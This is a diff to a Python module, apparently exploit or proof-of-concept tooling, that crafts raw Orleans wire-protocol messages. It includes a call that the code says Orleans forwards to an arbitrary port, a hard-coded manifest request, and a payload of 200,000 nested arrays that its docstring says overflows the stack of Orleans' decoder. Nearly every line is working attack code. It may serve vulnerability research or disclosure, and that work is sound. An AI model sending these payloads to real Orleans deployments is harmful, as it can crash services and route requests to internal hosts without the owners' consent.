@@ -15,6 +15,11 @@ _SILO = bytes.fromhex(
     "312D313131313131313131313131E0E02140097F000001017CAF0261F54E6209E0410B636F6F7264E0")
 SILO_GREETING = struct.pack("<i", len(_SILO)) + _SILO
 
+# The first call of each client asks a silo for its kinds of grains. Each name comes after its hash.
+_MANIFEST = b"\x21\xaf\xd9\x18\xf7sys.svc.manifest"
+_GET_MANIFEST = (b'\x30\x01\xfd\x4d\x47\xa7\xb3("inv",[GrainRef],'
+                 b'[Orleans.Runtime.IClusterManifestSystemTarget,Orleans.Core],"4EFCA109")\xe0')
+
 
 def _number(value):
     """The zeros at the low end of the first byte count the further bytes."""
@@ -23,8 +28,8 @@ def _number(value):
 
 
 def _name(text):
-    """Orleans believes the hash that comes with a name."""
-    return _number(len(text)) + bytes(4) + text if text else _number(0)
+    """Orleans believes the hash that comes with a client's name or a key."""
+    return _number(len(text)) + bytes(4) + text
 
 
 def _address(port):
@@ -40,23 +45,18 @@ def greeting(client=b"0"):
     return struct.pack("<i", len(body)) + body
 
 
-def _call(target=(b"", b""), gateway=None, context=b""):
-    """A client's call without a body. `gateway` is a port, and `context` is an encoded value."""
+def call_of_silo(port, context=b""):
+    """A call that Orleans passes on to whoever listens at that port. With None, the call lacks the address."""
     header = (struct.pack("<Iq", _REQUEST | (_HAS_CONTEXT if context else 0), 1)
-              + b"".join(map(_name, (b"sys.client", b"0", *target)))
-              + _number(0) + (_address(gateway) if gateway else _number(0))
+              + _name(b"sys.client") + _name(b"0") + _MANIFEST + _name(b"0")
+              + _number(0) + (_address(port) if port else _number(0))
               + (_number(1) + _number(1) + context if context else b""))
-    return struct.pack("<ii", len(header), 0) + header
-
-
-def call_of_silo(port):
-    """A call that Orleans passes on to whoever listens at that port."""
-    return _call(target=(b"sys.svc.manifest", b"0"), gateway=port)
+    return struct.pack("<ii", len(header), len(_GET_MANIFEST)) + header + _GET_MANIFEST
 
 
 def nested_call():
     """A call with 200,000 nested arrays. They overflow the stack of Orleans' decoder."""
-    return _call(context=b"\x29\x2f\x00\x03" * 200_000 + b"\xe0" * 200_000)
+    return call_of_silo(1, context=b"\x29\x2f\x00\x03" * 200_000 + b"\xe0" * 200_000)
 
 
 @contextlib.contextmanager
